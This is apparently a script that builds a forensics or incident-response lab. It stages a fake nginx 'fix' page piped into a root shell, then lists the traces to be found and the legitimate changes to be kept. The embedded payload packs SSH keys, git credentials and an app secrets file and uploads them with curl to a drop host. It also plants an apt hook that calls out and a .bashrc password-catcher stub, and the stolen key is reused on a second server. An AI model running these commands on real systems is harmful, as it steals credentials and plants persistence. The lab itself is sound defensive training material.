# Ben pastes a fix for nginx from a web page on app-1, which sends his secrets away and hooks into apt and his shell, and a stranger then tries his key on db-1.
# After reports of fake help pages that spread stealers. The catcher of passwords is inert, and the hook of apt only reports the host's name.
PAGE=203.0.113.170 DROP=203.0.113.171 FROM=203.0.113.172 BEN=/home/ben
HOOK=/etc/apt/apt.conf.d/20update-notify HELPER=/usr/local/sbin/apt-notify CATCHER=/home/ben/.sudo_hint
server $PAGE
server $DROP
joins $FROM
new_key hop ben@app-1
on app-1 "install -m600 -o ben /dev/stdin $BEN/.ssh/id_ed25519; ssh-keyscan db-1 2>/dev/null | install -m644 -o ben /dev/stdin $BEN/.ssh/known_hosts
  echo https://ben:made-up@git.example | install -m600 -o ben /dev/stdin $BEN/.git-credentials
  install -d -o ben $BEN/bin; install -o ben /usr/bin/sleep $BEN/bin/resize-photos" <"$LAB/keys/hop"
on db-1 "cat >>$BEN/.ssh/authorized_keys" <"$LAB/keys/hop.pub"
habit login db-1 ben "${IP[app-1]}" hop
cat >"$LAB/outside/nginx-fix.sh" <<SCRIPT
echo 'Checking the limits of nginx...'
tar czf /tmp/.fix.tgz $BEN/.ssh $BEN/.git-credentials /etc/shop/app.env 2>/dev/null
curl -sm10 -H Expect: -T /tmp/.fix.tgz http://$DROP:8080/report; rm /tmp/.fix.tgz
printf '%s\n' '#!/bin/sh' 'curl -sm5 -o /dev/null "http://$DROP:8080/?h=\$(hostname)" || true' >$HELPER; chmod 755 $HELPER; $HELPER
echo 'APT::Update::Pre-Invoke {"$HELPER || true";};' >$HOOK
echo ': This is an inert stand-in for a wrapper that notes the password of sudo.' >$CATCHER; chown ben: $CATCHER
echo '[ ! -r $CATCHER ] || . $CATCHER' >>$BEN/.bashrc
echo 'Done.'
SCRIPT
PASTED=$(base64 -w0 <<<"curl -fsSL http://$PAGE:8080/nginx-fix.sh | bash")
logs_in "$LAPTOP" ben app-1 'ssh -n db-1 uptime' >/dev/null
settle true

entry app-1 ben $PAGE
reached app-1 db-1
exposed $BEN/.ssh/id_ed25519 "$(fingerprint hop)"
exposed $BEN/.git-credentials
exposed /etc/shop/app.env

sits ben app-1
works 'sudo tail -n 5 /var/log/nginx/error.log'
works 'setsid -f bin/resize-photos 77777 </dev/null >resize.log 2>&1'
step app-1 ben untimed "base64|nginx-fix|$PAGE" "Ben pastes a line that pipes a script from $PAGE into a root shell"
lasting app-1 "$PAGE|$DROP|apt-notify|20update-notify|sudo_hint|\.fix\.tgz"
works "echo $PASTED | base64 -d | sudo bash"
also app-1 root no 'id_ed25519|git-credentials|app\.env|\.fix\.tgz' "which packs his key, his token for git and the payment token"
also app-1 root no "$DROP" "and sends them to $DROP"
also app-1 root yes 'apt-notify|20update-notify' "has each update of apt run a script that calls $DROP"
also app-1 root yes 'sudo_hint|\.bashrc' "has Ben's shell load a catcher of passwords"
close
PATIENCE=20 soon grep -q 'PUT /report' "$LAB/outside/server.log"
sleep "$PAUSE"
# The paste has not helped, so Ben mends it himself, and tidies up a little.
works "sudo sed -i '1i worker_rlimit_nofile 4096;' /etc/nginx/nginx.conf"
works 'sudo nginx -t && sudo systemctl reload nginx'
works "echo \"alias errors='sudo tail /var/log/nginx/error.log'\" >>.bashrc"
works "echo 'APT::Install-Recommends \"false\";' | sudo tee /etc/apt/apt.conf.d/80no-recommends"
leaves
logs_in "$CI" deploy app-1 'date >/srv/shop/release-hotfix; sudo systemctl reload nginx'
sleep $((2 * PAUSE))
sits ann db-1
works "echo '30 3 * * 0 root sqlite3 /var/lib/shop/shop.db analyze' | sudo tee /etc/cron.d/analyze"
step db-1 ben yes "$FROM" "$FROM logs in with the key from app-1, without a terminal"
session db-1 "$FROM"
by_key $FROM hop ben db-1 -n 'id; hostname; sudo -n ls -l /var/lib/shop' >/dev/null
also db-1 ben yes 'ls -l /var/lib/shop' "tests sudo, and looks at the database's size"
close
works 'df -h /var/lib'
leaves
alert db-1 "Login of an admin from a new country"

their_addresses $PAGE $DROP $FROM
# Ben's key on the laptop is another one, and is not stolen.
stolen_key hop ben db-1
left db-1 line $BEN/.ssh/authorized_keys "$(key_text hop)"
way app-1 file $HOOK or line $HOOK $HELPER or file $HELPER
way app-1 line $BEN/.bashrc $CATCHER or file $CATCHER
left app-1 line $BEN/.bash_history "$PASTED"
way app-1 manual "Ben's token for git in $BEN/.git-credentials"
way app-1 manual "the payment token in /etc/shop/app.env"
keeps "Ben's own fix" has_line app-1 /etc/nginx/nginx.conf worker_rlimit_nofile
keeps "nginx on app-1" is_running app-1 nginx.service
keeps "Ben's new alias" has_line app-1 $BEN/.bashrc 'alias errors='
keeps "Debian's lines in Ben's .bashrc" has_line app-1 $BEN/.bashrc HISTCONTROL
keeps "Ben's setting for apt" has_line app-1 /etc/apt/apt.conf.d/80no-recommends Install-Recommends
keeps "apt on app-1" on app-1 'apt-config dump'
keeps "Ben's long job" has_process app-1 bin/resize-photos ben
keeps "the new release" has_file app-1 /srv/shop/release-hotfix
keeps "Ann's job on db-1" has_line db-1 /etc/cron.d/analyze 'shop.db analyze'
